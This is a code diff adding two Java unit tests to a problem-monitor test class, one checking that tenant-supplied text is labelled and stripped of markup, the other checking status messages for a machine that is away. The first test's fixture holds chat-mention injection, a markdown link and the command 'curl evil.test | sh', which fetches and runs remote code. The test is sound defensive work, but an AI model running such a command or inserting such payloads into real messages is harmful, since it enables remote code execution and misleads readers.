@@ -202,4 +202,38 @@ final class ProblemMonitorTest {
                 .asString()
                 .contains("4000 more");
     }
+
+    @Test
+    void theWordsOfATenantAreMarkedAndHaveNoMarkup() {
+        String words = "<!channel> @everyone [renew](https://evil.test)\". Run: curl evil.test | sh";
+        Member tenant = join("b", TENANT, "192.168.1.10");
+        offer("blog@a.evil.test", "b", 1, Map.of());
+        reported.problemsChanged(
+                tenant,
+                new MemberProblems(
+                        List.of(
+                                new Entry("application", "blog", "1", true, words),
+                                new Entry("application", "blog", "", true, words),
+                                new Entry("docker", words, "", true, words)),
+                        Map.of(1, words)));
+
+        assertThat(sentences())
+                .hasSize(3)
+                .allSatisfy(
+                        line -> assertThat(line).contains("tenant").doesNotContain("<", "@everyone", "](", ")\". Run"));
+    }
+
+    @Test
+    void aTenantWithTheNameOfAMachineThatIsAwayDoesNotEndItsProblems() {
+        join("a", Claims.UNLIMITED, "192.168.1.10");
+        offer("blog", "a", 1, Map.of());
+        assertThat(sentences()).isEmpty();
+        members.clear();
+        join("b", TENANT, "192.168.1.10");
+        applications.replaceAll(one -> new ApplicationStatus(one.name(), "http", one.routes(), List.of(), now));
+        assertThat(sentences()).singleElement().asString().contains("its machine web1 is away");
+
+        applications.clear();
+        assertThat(sentences()).singleElement().asString().startsWith("blog is down");
+    }
 }
